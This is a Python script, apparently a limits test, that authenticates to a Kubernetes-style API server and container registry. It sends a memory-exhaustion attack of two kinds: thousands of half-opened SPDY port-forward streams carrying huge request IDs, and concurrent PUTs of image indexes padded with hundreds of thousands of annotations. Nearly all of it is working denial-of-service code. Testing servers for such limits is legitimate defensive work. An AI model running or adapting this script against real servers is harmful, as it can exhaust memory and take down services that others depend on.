"""Sends, as the editor of the namespace `team`, requests that would cost a server gigabytes without its limits.

Usage: exhaust_memory.py HOST CA_FILE TOKEN. Prints what the server did.
"""

import http.client
import json
import socket
import ssl
import struct
import sys
import zlib
from concurrent.futures import ThreadPoolExecutor

HOST, CA_FILE, TOKEN = sys.argv[1:]
PORT = 6443
TLS = ssl.create_default_context(cafile=CA_FILE)


def open_streams(_):
    """Opens port-forward streams with large IDs that never get their second half, until the server hangs up."""
    with TLS.wrap_socket(socket.create_connection((HOST, PORT), timeout=60), server_hostname=HOST) as connection:
        connection.sendall(
            f"POST /api/v1/namespaces/team/pods/target/portforward HTTP/1.1\r\nHost: {HOST}\r\n"
            f"Authorization: Bearer {TOKEN}\r\nConnection: Upgrade\r\nUpgrade: SPDY/3.1\r\n"
            "X-Stream-Protocol-Version: portforward.k8s.io\r\nContent-Length: 0\r\n\r\n".encode()
        )
        status = connection.recv(4096).split()[1].decode()
        compressor = zlib.compressobj(1)
        try:
            for number in range(6000):
                fields = [b"streamtype", b"error", b"port", b"80", b"requestid", b"%0200000d" % number]
                block = struct.pack(">I", 3) + b"".join(struct.pack(">I", len(field)) + field for field in fields)
                payload = struct.pack(">IIH", 2 * number + 1, 0, 0)
                payload += compressor.compress(block) + compressor.flush(zlib.Z_SYNC_FLUSH)
                connection.sendall(struct.pack(">HHI", 0x8003, 1, len(payload)) + payload)
            while connection.recv(65536):
                pass
        except (ConnectionError, ssl.SSLError):
            pass
        return status


def put_index(number, body):
    connection = http.client.HTTPSConnection(HOST, PORT, context=TLS, timeout=120)
    headers = {"Authorization": f"Bearer {TOKEN}", "Content-Type": "application/vnd.oci.image.index.v1+json"}
    connection.request("PUT", f"/v2/team/app{number}/manifests/latest", body, headers)
    return connection.getresponse().status


def put_indexes(pool, annotations):
    index = {"schemaVersion": 2, "manifests": [], "annotations": annotations}
    body = json.dumps(index, separators=(",", ":")).encode()
    return set(pool.map(put_index, range(60), [body] * 60))


with ThreadPoolExecutor(60) as pool:
    print("streams", *set(pool.map(open_streams, range(2))))
    print("too many values", *put_indexes(pool, {f"{number:x}": "" for number in range(380_000)}))
    print("within the limits", *put_indexes(pool, {f"{number:x}": "x" * 50 for number in range(60_000)}))
